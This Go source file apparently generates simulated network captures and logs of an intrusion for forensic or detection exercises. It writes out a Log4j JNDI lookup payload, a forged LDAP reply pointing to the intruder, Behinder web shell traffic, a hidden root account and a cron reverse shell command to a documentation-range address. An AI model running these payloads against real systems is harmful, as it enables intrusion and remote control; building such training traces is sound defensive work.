package day

import (
	"encoding/base64"
	"fmt"
	"net/netip"
	"strings"
	"time"

	"fengsui/capture/packet"
	"fengsui/capture/packettest"
)

// Intruder is the outside address that probes every site, and breaks into one.
const Intruder = "203.0.113.188"

// portalName is the host name in the portal's logs.
const portalName = "zwfw-web01"

// Portal returns the address of the government services portal, whose Log4j has not been updated. It is the first of
// the machines that every simulated site has.
func (s *Site) Portal() netip.Addr { return s.addr(hosts()[0]) }

// Intrusion returns the traces of a break-in at the portal that has lasted for the half hour before now. The intruder
// exploits Log4j, leaves a web shell, adds an account, and keeps control through a reverse shell.
func (s *Site) Intrusion(now time.Time) *Traces {
	t := &Traces{packets: packettest.NewCapture()}
	for _, act := range []struct {
		ago time.Duration
		add func(*Traces)
	}{
		{33 * time.Minute, s.lookUpPortal},
		{32 * time.Minute, s.exploitLog4j},
		{24 * time.Minute, func(t *Traces) { s.useWebShell(t, netip.MustParseAddr(Intruder), s.Portal()) }},
		{13 * time.Minute, s.addAccount},
		{time.Minute, s.openReverseShell},
	} {
		t.packets.Now = now.Add(-act.ago)
		act.add(t)
		// Move the access log lines that the step added into the portal's system log, because syslog lines name their
		// host.
		for line := range strings.Lines(string(t.Access)) {
			s.logAtPortal(t, "nginx", strings.TrimSpace(line))
		}
		t.Access = nil
	}
	return t
}

// lookUpPortal adds a workstation's DNS lookup of the portal. It lets the site link portalName, the host name in the
// logs, to the portal's address.
func (s *Site) lookUpPortal(t *Traces) {
	// These are the DNS wire forms of an A query and of its answer. record lacks the address, which is appended below.
	const (
		queryHeader  = "\x5a\x01\x01\x00\x00\x01\x00\x00\x00\x00\x00\x00"
		answerHeader = "\x5a\x01\x81\x80\x00\x01\x00\x01\x00\x00\x00\x00"
		query        = "\x0a" + portalName + "\x03gov\x07example\x00\x00\x01\x00\x01"
		record       = "\xc0\x0c\x00\x01\x00\x01\x00\x00\x0e\x10\x00\x04"
	)
	client := netip.AddrPortFrom(s.addr(host{subnet: 16, number: 21}), s.randomPort())
	server := netip.AddrPortFrom(s.addr(host{subnet: 11, number: 53}), 53)
	t.packets.UDP(client, server, []byte(queryHeader+query))
	t.packets.UDP(server, client, append([]byte(answerHeader+query+record), s.Portal().AsSlice()...))
}

// exploitLog4j sends a search term that Log4j evaluates, whereupon the portal asks the intruder's LDAP server for code.
func (s *Site) exploitLog4j(t *Traces) {
	// An episode describes one connection from outside. addConnection adds its packets and an access log line.
	lookup := episode{port: 80, request: "GET /search?q=${jndi:ldap://" + Intruder + ":1389/a}"}
	s.addConnection(t, netip.MustParseAddr(Intruder), s.Portal(), lookup, "200 OK")

	// Build the LDAP exchange from BER tags: an anonymous bind, its success response, and a search result whose
	// javaCodeBase points to the intruder.
	const sequence, set, octets, searchResultEntry = 0x30, 0x31, 0x04, 0x64
	const anonymousBind = "\x30\x0c\x02\x01\x01\x60\x07\x02\x01\x03\x04\x00\x80\x00"
	const bound = "\x30\x0c\x02\x01\x01\x61\x07\x0a\x01\x00\x04\x00\x04\x00"
	const messageID = "\x02\x01\x02"
	codeBase := encodeBER(set, encodeBER(octets, "http://"+Intruder+"/"))
	attribute := encodeBER(sequence, encodeBER(octets, "javaCodeBase")+codeBase)
	entry := encodeBER(searchResultEntry, encodeBER(octets, "a")+encodeBER(sequence, attribute))
	c := s.callIntruder(t, 1389)
	c.Send(packet.ToServer, []byte(anonymousBind))
	c.Send(packet.ToClient, []byte(bound))
	c.Send(packet.ToClient, []byte(encodeBER(sequence, messageID+entry)))
	c.Close()
}

// encodeBER returns an element of an LDAP message. content must be shorter than 128 bytes.
func encodeBER(tag byte, content string) string {
	return string([]byte{tag, byte(len(content))}) + content
}

// useWebShell sends commands to a Behinder web shell. Only the fixed beginning of its answers is real; random bytes
// stand for the encrypted rest.
func (s *Site) useWebShell(t *Traces, from, to netip.Addr) {
	const answerPrefix = "mAUYLzmqn5QPDkyI5lvSp0f"
	for range 3 {
		command := episode{
			port:    80,
			request: "POST /uploads/2026/help.jsp",
			body:    s.randomBase64(600),
			page:    answerPrefix + s.randomBase64(90),
		}
		s.addConnection(t, from, to, command, "200 OK")
		t.packets.Now = t.packets.Now.Add(20 * time.Second)
	}
}

func (s *Site) randomBase64(size int) string {
	raw := make([]byte, size)
	for i := range raw {
		raw[i] = byte(s.rng.Uint32())
	}
	return base64.StdEncoding.EncodeToString(raw)
}

// addAccount creates a second root account, which only the portal's log shows.
func (s *Site) addAccount(t *Traces) {
	s.logAtPortal(t, "useradd", "new user: name=sysbak, UID=0, GID=0, home=/home/sysbak, shell=/bin/bash")
}

// openReverseShell runs a scheduled job that hands a shell to the intruder. The log and the traffic both show it.
func (s *Site) openReverseShell(t *Traces) {
	s.logAtPortal(t, "CRON", "(sysbak) CMD (bash -i >& /dev/tcp/"+Intruder+"/4443 0>&1)")
	c := s.callIntruder(t, 4443)
	c.Send(packet.ToClient, []byte("id\n"))
	c.Send(packet.ToServer, []byte("uid=0(root) gid=0(root) groups=0(root)\n"))
	c.Close()
}

// callIntruder opens a connection from the portal to the intruder.
func (s *Site) callIntruder(t *Traces, port uint16) *packettest.Conversation {
	from := netip.AddrPortFrom(s.Portal(), s.randomPort())
	return t.packets.TCP(from, netip.AddrPortFrom(netip.MustParseAddr(Intruder), port)).Handshake()
}

// logAtPortal adds an RFC 5424 line with a random process ID to the portal's system log.
func (s *Site) logAtPortal(t *Traces, program, message string) {
	t.Portal = fmt.Appendf(t.Portal, "<86>1 %s %s %s %d - - %s\n", t.packets.Now.Format(time.RFC3339), portalName,
		program, 2000+s.rng.IntN(7000), message)
}
